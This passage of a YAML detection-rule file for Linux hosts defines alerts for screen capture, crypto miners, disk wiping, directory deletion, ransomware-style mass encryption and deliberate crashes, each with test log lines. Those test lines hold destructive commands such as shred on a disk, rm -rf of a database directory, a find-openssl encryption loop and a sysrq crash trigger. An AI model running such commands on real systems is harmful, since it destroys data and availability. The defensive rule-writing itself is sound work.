      and process.command_line like ("*xwd *-root*", "*import -window root*", "*ffmpeg *x11grab*", "*while *xclip *-o*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/xwd -root -out /tmp/a'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/xclip -i a.txt'
        alarms: []

  - id: linux-miner
    version: 2
    title: Cryptocurrency miner started
    description: >-
      Someone uses the host's processors for their own profit, and has had the access to do more. Isolate the host, and look for the miner's
      cron jobs and services.
    severity: high
    attack: [T1496.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and (process.command_line like ("*stratum+tcp://*", "*stratum+ssl://*", "*stratum2+tcp://*", "*--donate-level*", "*--coin monero*",
      "*--coin=monero*", "*-a rx/0*", "*--algo=rx/*", "*--algo rx/*", "*cryptonight*", "*--randomx-*")
      or process.executable like ("*/xmrig*", "*/minerd", "*/cpuminer*", "*/xmr-stak*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/opt/a --donate-level 1 -o pool.example:443'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chronyc sourcestats stratum'
        alarms: []

  - id: linux-disk-wiped
    version: 2
    title: Disk overwritten
    description: >-
      The data on the disk is being destroyed. Unless the disk is being retired, isolate the host and protect the backups.
    severity: high
    attack: [T1561.001, T1561.002]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*/dev/sd*", "*/dev/vd*", "*/dev/xvd*", "*/dev/hd*", "*/dev/nvme*", "*/dev/mmcblk*", "*/dev/mapper/*",
      "*/dev/md*") and (process.command_line matches "/dev/(zero|u?random) ([^;|&]* )?(of=|> ?)/dev/(sd|vd|xvd|hd|nvme|mmcblk|mapper/|md)"
      or process.command_line matches "\\bshred [^;|&]*/dev/(sd|vd|xvd|hd|nvme|mmcblk|mapper/|md)")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/shred -n 1 /dev/nvme0n1'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/dd if=/dev/sda of=/dev/null'
        alarms: []

  - id: linux-data-destroyed
    version: 2
    title: System, data or backup directory deleted
    description: >-
      A whole directory of the system, its databases or its backups is being removed. Stop the process, and protect the remaining backups.
    severity: high
    attack: [T1485, T1490]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*rm -*"
      and process.command_line matches
      "\\brm (-[^ ]+ )*-[a-zA-Z]*[rR][a-zA-Z]* ([^;|&]* )?/(boot|etc|home|usr|var|srv|backups?|var/(www|backups|lib/(mysql|postgresql)))?/?[*]?($|[ ;&|'])")
      or process.command_line like "*rm *--no-preserve-root*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/rm -rf /var/lib/mysql/*'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/rm -rf /home/bob/build'
        alarms: []

  - id: linux-files-encrypted
    version: 2
    title: Many files encrypted by a command
    description: >-
      Ransomware scripts encrypt every file that they find. Unless this is a backup job, isolate the host immediately.
    severity: high
    attack: [T1486]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*openssl *", "*gpg *", "*ccencrypt *", "*ccrypt *")
      and process.command_line matches
      "(\\bfind .*(-exec|xargs|while read)|\\bfor .* do) .*(openssl (enc|aes)|gpg .*(-c|--symmetric)\\b|ccencrypt |ccrypt -e)"
      and not process.command_line like "* -d *"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/find /srv -type f -exec openssl enc -aes-256-cbc -k a -in {} -out {}.x ;'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/openssl enc -aes-256-cbc -in a.tar -out a.enc'
        alarms: []

  - id: linux-host-crashed
    version: 2
    title: Host crashed or exhausted on purpose
    description: >-
      The command halts the kernel at once, or starts processes without end. Find out who ran it, and check the disks after the restart.
    severity: medium
    attack: [T1529, T1499.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*sysrq-trigger*" and process.command_line matches "echo .?[bco].? *(>|[|])")
      or process.command_line like ("*:(){*:|:*", "*:() {*: | :*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo c > /proc/sysrq-trigger'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo w > /proc/sysrq-trigger'
        alarms: []
